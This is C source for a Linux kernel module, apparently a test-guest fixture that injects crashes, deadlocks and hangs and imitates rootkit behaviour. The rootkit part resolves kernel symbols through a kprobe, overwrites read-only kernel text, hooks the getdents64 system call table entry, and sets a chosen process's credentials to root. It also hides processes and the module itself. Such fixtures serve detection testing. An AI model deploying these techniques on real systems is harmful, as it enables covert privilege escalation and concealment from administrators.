// SPDX-License-Identifier: MIT OR Apache-2.0
/* A kernel module that injects faults and rootkit behaviour: `insmod strange.ko fault=NAME [pid=N]`. It damages
 * the running kernel, so it is only for test guests. `pollux-lab score` builds it in the guest. */
#include <linux/cred.h>
#include <linux/ftrace.h>
#include <linux/kprobes.h>
#include <linux/kthread.h>
#include <linux/module.h>
#include <linux/netfilter.h>
#include <linux/netfilter_ipv4.h>
#include <linux/pid.h>
#include <linux/rwsem.h>
#include <linux/timer.h>
#include <linux/vmalloc.h>
#include <asm/cacheflush.h>

MODULE_LICENSE("Dual MIT/GPL");

static char *fault = "";
module_param(fault, charp, 0);
static int pid;
module_param(pid, int, 0);

/* Modules cannot look up symbols, but a kprobe reports its address, which is just after the function's ftrace
 * prologue. */
static unsigned long find(const char *name)
{
	for (int offset = 0; offset <= 16; offset += 8) {
		struct kprobe probe = { .symbol_name = "kallsyms_lookup_name", .offset = offset };

		if (!register_kprobe(&probe)) {
			unsigned long (*look_up)(const char *name) = (void *)probe.addr - offset;

			unregister_kprobe(&probe);
			return look_up(name);
		}
	}
	return 0;
}

/* Writes through a second mapping, because the kernel's own is read-only. */
static int overwrite(unsigned long at, const void *with, size_t len)
{
	struct page *page = at ? phys_to_page(__pa_symbol(at & PAGE_MASK)) : NULL;
	char *alias = page ? vmap(&page, 1, VM_MAP, PAGE_KERNEL) : NULL;

	if (!alias)
		return -EFAULT;
	memcpy(alias + offset_in_page(at), with, len);
	vunmap(alias);
	flush_icache_all();
	return 0;
}

static struct task_struct *victim(void)
{
	return pid_task(find_vpid(pid), PIDTYPE_PID);
}

/* ---- crashes ---- */

static int broken_thread(void *unused)
{
	WRITE_ONCE(*(volatile int *)8, 1);
	return 0;
}

static void broken_timer(struct timer_list *unused)
{
	WRITE_ONCE(*(volatile int *)8, 1);
}

static DEFINE_TIMER(timer, broken_timer);

static noinline int deep(int depth)
{
	volatile char room[512];

	room[depth & 511] = 1;
	return deep(depth + 1) + room[0];
}

static int deep_thread(void *unused)
{
	return deep(0);
}

static int bug_thread(void *unused)
{
	BUG();
}

/* ---- hangs ---- */

static DEFINE_MUTEX(first);
static DEFINE_MUTEX(second);
static DECLARE_RWSEM(semaphore);
static DECLARE_COMPLETION(never);

static int crossed_thread(void *begins_with_first)
{
	struct mutex *own = begins_with_first ? &first : &second;

	mutex_lock(own);
	schedule_timeout_uninterruptible(HZ);
	mutex_lock(own == &first ? &second : &first);
	return 0;
}

static int holding_thread(void *unused)
{
	down_write(&semaphore);
	schedule_timeout_idle(MAX_SCHEDULE_TIMEOUT);
	return 0;
}

static int wanting_thread(void *unused)
{
	schedule_timeout_uninterruptible(HZ);
	down_write(&semaphore);
	return 0;
}

static int waiting_thread(void *unused)
{
	wait_for_completion(&never);
	return 0;
}

static int busy_thread(void *unused)
{
	for (;;)
		barrier();
	return 0;
}

static int deaf_thread(void *unused)
{
	local_irq_disable();
	for (;;)
		barrier();
	return 0;
}

/* ---- intrusions ---- */

static long (*listing)(const struct pt_regs *registers);

static long own_listing(const struct pt_regs *registers)
{
	return listing(registers);
}

static int turn_call(void)
{
	unsigned long table = find("sys_call_table"), own = (unsigned long)own_listing;
	const int getdents64 = 61;

	if (!table)
		return -ENOENT;
	listing = ((void **)table)[getdents64];
	return overwrite(table + getdents64 * sizeof(own), &own, sizeof(own));
}

static void traced(unsigned long ip, unsigned long parent, struct ftrace_ops *ops, struct ftrace_regs *registers)
{
}

static struct ftrace_ops ops = { .func = traced };

static int trace_call(void)
{
	int failed = ftrace_set_filter_ip(&ops, find("__riscv_sys_getdents64"), 0, 0);

	return failed ? failed : register_ftrace_function(&ops);
}

static unsigned int packet(void *unused, struct sk_buff *packet, const struct nf_hook_state *state)
{
	return NF_ACCEPT;
}

static struct nf_hook_ops hook = {
	.hook = packet, .pf = NFPROTO_IPV4, .hooknum = NF_INET_LOCAL_IN, .priority = NF_IP_PRI_FIRST,
};

static int raise_rights(void)
{
	struct cred *cred = victim() ? (struct cred *)victim()->real_cred : NULL;

	if (!cred)
		return -ESRCH;
	cred->uid = cred->euid = cred->suid = cred->fsuid = GLOBAL_ROOT_UID;
	return 0;
}

static int hide_process(void)
{
	if (!victim())
		return -ESRCH;
	list_del_init(&victim()->tasks);
	return 0;
}

static int change_code(void)
{
	const u32 nop = 0x00000013;

	/* The test guest never reads this file. */
	return overwrite(find("tcp4_seq_show") + 32, &nop, sizeof(nop));
}

static int thread(int (*run)(void *), void *with)
{
	struct task_struct *task = kthread_run(run, with, "strange");

	return IS_ERR(task) ? PTR_ERR(task) : 0;
}

static int __init begin(void)
{
	if (!strcmp(fault, "oops"))
		return thread(broken_thread, NULL);
	if (!strcmp(fault, "bug"))
		return thread(bug_thread, NULL);
	if (!strcmp(fault, "deep"))
		return thread(deep_thread, NULL);
	if (!strcmp(fault, "interrupt"))
		return mod_timer(&timer, jiffies + HZ);
	if (!strcmp(fault, "crossed"))
		return thread(crossed_thread, &first) ?: thread(crossed_thread, NULL);
	if (!strcmp(fault, "held"))
		return thread(holding_thread, NULL) ?: thread(wanting_thread, NULL);
	if (!strcmp(fault, "never"))
		return thread(waiting_thread, NULL);
	if (!strcmp(fault, "busy"))
		return thread(busy_thread, NULL);
	if (!strcmp(fault, "deaf"))
		return thread(deaf_thread, NULL);
	if (!strcmp(fault, "hide-module")) {
		list_del_init(&THIS_MODULE->list);
		return 0;
	}
	if (!strcmp(fault, "turn-call"))
		return turn_call();
	if (!strcmp(fault, "trace-call"))
		return trace_call();
	if (!strcmp(fault, "packets"))
		return nf_register_net_hook(&init_net, &hook);
	if (!strcmp(fault, "raise-rights"))
		return raise_rights();
	if (!strcmp(fault, "hide-process"))
		return hide_process();
	if (!strcmp(fault, "change-code"))
		return change_code();
	return -EINVAL;
}

module_init(begin);
